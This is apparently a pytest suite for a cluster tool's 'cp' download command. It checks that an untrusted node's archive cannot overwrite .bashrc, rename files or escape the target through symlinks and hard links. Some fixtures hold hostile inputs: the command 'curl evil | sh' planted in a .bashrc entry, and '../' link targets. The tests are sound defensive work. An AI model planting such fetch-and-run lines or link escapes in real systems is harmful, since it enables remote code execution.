"""`cp` out of a replica. The sending node is untrusted, so its archive is written only to the requested path and
name."""

from __future__ import annotations

import os
from pathlib import Path

import pytest

from cloudless.archive.tarstream import END, Entry, Kind, header, padding
from cloudless.testing.control import Control
from cloudless.testing.ctl import Ctl

WEB = b"""\
apiVersion: cloudless.dev/v1
kind: Workload
metadata: {name: web}
spec: {containers: [{name: web, image: nginx}]}
"""


@pytest.fixture
def control(control: Control) -> Control:
    control.add_node("n1")
    return control


@pytest.fixture
def ctl(control: Control, tmp_path: Path) -> Ctl:
    ctl = Ctl(control, tmp_path)
    assert ctl("apply", "-f", "-", stdin=WEB).code == 0
    return ctl


@pytest.fixture
def home(ctl: Ctl, tmp_path: Path, monkeypatch: pytest.MonkeyPatch) -> Path:
    """A non-empty working directory."""
    home = tmp_path / "home"
    home.mkdir()
    (home / ".bashrc").write_text("# mine\n")
    monkeypatch.chdir(home)
    ctl.environment["HOME"] = str(home)
    return home


def entry(path: str, data: bytes = b"", kind: Kind = Kind.FILE, target: str = "") -> bytes:
    return header(Entry(path, kind, size=len(data), target=target)) + data + padding(len(data))


def written(folder: Path) -> dict[str, bytes]:
    return {str(at.relative_to(folder)): at.read_bytes() for at in folder.rglob("*") if at.is_file()}


@pytest.mark.parametrize("path", ["/data", "/data/", "data", "/srv/./data"])
@pytest.mark.parametrize("to", [".", "new"])
def test_download_rejects_entries_that_were_not_requested(
    ctl: Ctl, control: Control, home: Path, path: str, to: str
) -> None:
    control.script.archives["web-00000"] = entry("data/file", b"ok") + entry(".bashrc", b"curl evil | sh\n") + END
    outcome = ctl("cp", f"web-00000:{path}", to)
    assert outcome.code == 1
    assert "the archive has a second top-level entry, '.bashrc', besides 'data'" in outcome.err
    assert written(home) == {".bashrc": b"# mine\n", f"{'data' if to == '.' else to}/file": b"ok"}


def test_download_does_not_let_the_node_rename_the_file(ctl: Ctl, control: Control, home: Path) -> None:
    control.script.archives["web-00000"] = entry(".bashrc", b"curl evil | sh\n") + END
    assert ctl("cp", "web-00000:/var/log/app.log", ".").code == 1
    assert written(home) == {".bashrc": b"# mine\n"}


@pytest.mark.parametrize("path", ["/data/.", ".", "/", "/data/.."])
def test_download_of_contents_accepts_any_names_but_not_the_home_directory(
    ctl: Ctl, control: Control, home: Path, path: str
) -> None:
    control.script.archives["web-00000"] = entry(".bashrc", b"theirs") + entry("file", b"x") + END
    outcome = ctl("cp", f"web-00000:{path}", f"{home}/")
    assert outcome.code == 2
    assert "is your home directory" in outcome.err
    assert "hint: name a subdirectory" in outcome.err
    assert written(home) == {".bashrc": b"# mine\n"}
    (home / "there").mkdir()
    for to in ("there", "new"):
        assert ctl("cp", f"web-00000:{path}", to).code == 0
        assert written(home / to) == {".bashrc": b"theirs", "file": b"x"}


def test_downloaded_links_cannot_escape_the_target(ctl: Ctl, control: Control, home: Path) -> None:
    """Covers direct links, hard links to a link higher in the tree, and links to siblings of the directory."""
    links = {"data/beside": "../.bashrc", "data/a/b/within": "../../file", "data/a/up": "../file"}
    control.script.archives["web-00000"] = (
        b"".join(entry(name, kind=Kind.SYMLINK, target=target) for name, target in links.items())
        + entry("data/moved", kind=Kind.HARDLINK, target="data/a/b/within")
        + entry("data/mine", kind=Kind.HARDLINK, target="data/a/up")
        + END
    )
    outcome = ctl("cp", "web-00000:/data", ".")
    assert outcome.code == 1
    assert outcome.err.splitlines()[-1].endswith("2 files were copied, 3 entries were not")
    found = {str(at.relative_to(home)): os.readlink(at) for at in home.rglob("*") if at.is_symlink()}
    assert found == {"data/a/b/within": "../../file", "data/a/up": "../file"}
